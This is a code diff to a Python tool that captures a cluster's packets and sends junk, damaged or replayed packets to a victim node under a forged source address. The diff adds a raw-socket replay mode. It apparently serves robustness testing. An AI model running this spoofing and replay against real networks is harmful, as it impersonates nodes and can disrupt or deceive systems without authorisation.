@@ -1,7 +1,8 @@
 """Keeps packets of a cluster, and sends a node rubbish, damaged and old ones, from this machine's address and from a forged one.
 
 strangers.py listen INTERFACE FILE SECONDS: what the nodes send.
-strangers.py send FILE VICTIM FORGED SECONDS: VICTIM gets packets that seem to come from FORGED, a node of the cluster."""
+strangers.py send FILE VICTIM FORGED SECONDS: VICTIM gets packets that seem to come from FORGED, a node of the cluster.
+strangers.py replay FILE VICTIM FORGED SECONDS: the same with the packets as they were, in their order."""
 import pickle
 import random
 import socket
@@ -66,6 +67,19 @@ def send(packets, victim, forged, seconds):
     return sent
 
 
+def replay(packets, victim, forged, seconds):
+    raw = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW)
+    sent, end = 0, time.time() + seconds
+    while time.time() < end:
+        for _ in range(20):
+            content = packets[sent % len(packets)]
+            if len(content) <= 1472:
+                raw.sendto(datagram(forged, victim, content), (victim, 0))
+            sent += 1
+        time.sleep(0.01)
+    return sent
+
+
 def main():
     if sys.argv[1] == "listen":
         packets = listen(sys.argv[2], float(sys.argv[4]))
@@ -76,7 +90,8 @@ def main():
     else:
         with open(sys.argv[2], "rb") as file:
             packets = pickle.load(file)
-        print(f"{send(packets, sys.argv[3], sys.argv[4], float(sys.argv[5]))} packets of strangers")
+        action = replay if sys.argv[1] == "replay" else send
+        print(f"{action(packets, sys.argv[3], sys.argv[4], float(sys.argv[5]))} packets of strangers")
 
 
 if __name__ == "__main__":
